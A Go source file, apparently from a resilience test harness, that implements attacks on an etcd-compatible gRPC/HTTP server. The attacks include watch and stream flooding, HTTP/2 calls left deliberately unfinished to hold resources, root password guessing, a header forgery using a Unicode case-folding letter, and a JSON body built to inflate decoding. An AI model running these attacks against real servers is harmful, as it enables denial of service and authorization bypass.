package attack

import (
	"bytes"
	"context"
	"encoding/binary"
	"fmt"
	"io"
	"net"
	"net/http"
	"strings"
	"time"

	pb "go.etcd.io/etcd/api/v3/etcdserverpb"
	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
	"google.golang.org/grpc/health/grpc_health_v1"

	"github.com/quarrystone/steadyhand/api"
)

// This file has the attacks on connections and streams.

func createWatches(ctx context.Context, a *attacker) {
	request := createWatch(&pb.WatchCreateRequest{Key: key(0)})
	a.connect(ctx, 1, func(conn net.Conn) {
		a.converse(conn, 0, func(n uint64) []byte {
			creates := bytes.Repeat(watchFrame(&api.WatchControl{Stream: n, Request: request}), 4000)
			return append(watchFrame(&api.WatchControl{Stream: n, Open: true}), creates...)
		})
	})
}

func holdWatchStreams(ctx context.Context, a *attacker) {
	a.connect(ctx, 40, func(conn net.Conn) {
		a.converse(conn, 0, func(n uint64) (frames []byte) {
			for stream := uint64(1); n == 1 && stream <= 16_000; stream++ {
				frames = append(frames, watchFrame(&api.WatchControl{Stream: stream, Open: true})...)
			}
			return frames
		})
	})
}

// pinFrames opens streams with large frames, of which a server might keep a small part and so the whole.
func pinFrames(ctx context.Context, a *attacker) {
	request := createWatch(&pb.WatchCreateRequest{Key: make([]byte, 2*largeValueBytes-100)})
	a.connect(ctx, 1, func(conn net.Conn) {
		a.converse(conn, 0, func(n uint64) []byte {
			return watchFrame(&api.WatchControl{Stream: n, Open: true, Request: request, Credential: []byte("?")})
		})
	})
}

func pinHealthWatches(ctx context.Context, a *attacker) {
	request := &grpc_health_v1.HealthCheckRequest{Service: strings.Repeat("x", largeValueBytes)}
	repeat(ctx, 2, func() {
		stream, err := grpc_health_v1.NewHealthClient(a.conn).Watch(ctx, request)
		if err == nil {
			_, err = stream.Recv()
		}
		a.note(err)
	})
}

func guessPasswords(ctx context.Context, a *attacker) {
	request := &pb.AuthenticateRequest{Name: string(root), Password: "guess"}
	repeat(ctx, 4000, func() {
		_, err := pb.NewAuthClient(a.conn).Authenticate(ctx, request)
		a.note(err)
	})
}

// openCalls sends so many gRPC calls on a connection, with no regard for flow control, and then holds
// it open. A call whose data is shorter than its message claims is never finished.
func (a *attacker) openCalls(conn net.Conn, calls int, method string, data []byte, extra ...hpack.HeaderField) {
	const frameBytes = 16 << 10
	var block bytes.Buffer
	encoder := hpack.NewEncoder(&block)
	for _, field := range append([]hpack.HeaderField{
		{Name: ":method", Value: "POST"}, {Name: ":scheme", Value: "http"}, {Name: ":path", Value: method},
		{Name: ":authority", Value: a.address}, {Name: "content-type", Value: "application/grpc"},
	}, extra...) {
		field.Sensitive = true        // It is then not indexed, so one block serves every call.
		_ = encoder.WriteField(field) // A buffer takes every write.
	}
	ended := make(chan struct{})
	go func() {
		defer close(ended)
		_, _ = io.Copy(io.Discard, conn)
	}()
	framer := http2.NewFramer(conn, nil)
	_, err := io.WriteString(conn, http2.ClientPreface)
	if err == nil {
		err = framer.WriteSettings()
	}
	finished := len(data) >= grpcHeaderBytes && int(binary.BigEndian.Uint32(data[1:])) == len(data)-grpcHeaderBytes
	for call := 0; call < calls && err == nil; call++ {
		stream := uint32(2*call + 1)
		headers := http2.HeadersFrameParam{StreamID: stream, BlockFragment: block.Bytes(), EndHeaders: true}
		err = framer.WriteHeaders(headers)
		for rest := data; len(rest) > 0 && err == nil; {
			n := min(len(rest), frameBytes)
			err = framer.WriteData(stream, finished && n == len(rest), rest[:n])
			rest = rest[n:]
		}
		a.count("sent")
	}
	<-ended
}

const grpcHeaderBytes = 5

func grpcMessage(body []byte) []byte {
	return append(binary.BigEndian.AppendUint32([]byte{0}, uint32(len(body))), body...)
}

func holdCalls(ctx context.Context, a *attacker) {
	a.connect(ctx, 4, func(conn net.Conn) { a.openCalls(conn, 16_000, pb.Watch_Watch_FullMethodName, nil) })
}

func holdBytes(ctx context.Context, a *attacker) {
	unfinished := grpcMessage(make([]byte, largeValueBytes))[:largeValueBytes]
	a.connect(ctx, 8, func(conn net.Conn) { a.openCalls(conn, 100, pb.KV_Put_FullMethodName, unfinished) })
}

// forgeHeaders names a request's identity with a letter that only Unicode's case folding takes for an s.
func forgeHeaders(ctx context.Context, a *attacker) {
	const lockNamedX = "\x0a\x01x"
	token := hpack.HeaderField{Name: "token", Value: a.tokens[powerless]}
	forged := hpack.HeaderField{Name: strings.Replace(api.RequestIDKey, "s", "\u017f", 1), Value: "forger:1:0"}
	a.connect(ctx, 4, func(conn net.Conn) {
		_ = conn.SetDeadline(time.Now().Add(100 * time.Millisecond)) // It fails only on a closed connection.
		a.openCalls(conn, 100, "/v3lockpb.Lock/Lock", grpcMessage([]byte(lockNamedX)), token, forged)
	})
}

// inflateJSON sends requests in which every three bytes would decode into a struct.
func inflateJSON(ctx context.Context, a *attacker) {
	body := `{"success":[{}` + strings.Repeat(",{}", 900_000) + "]}"
	url := fmt.Sprintf("http://%s/v3/kv/txn", a.address)
	repeat(ctx, 64, func() {
		defer time.Sleep(redialAfter)
		request, _ := http.NewRequestWithContext(ctx, http.MethodPost, url, strings.NewReader(body))
		response, err := http.DefaultClient.Do(request)
		if err != nil {
			a.count("connections ended")
			return
		}
		response.Body.Close()
		a.count(fmt.Sprint("HTTP ", response.StatusCode))
	})
}
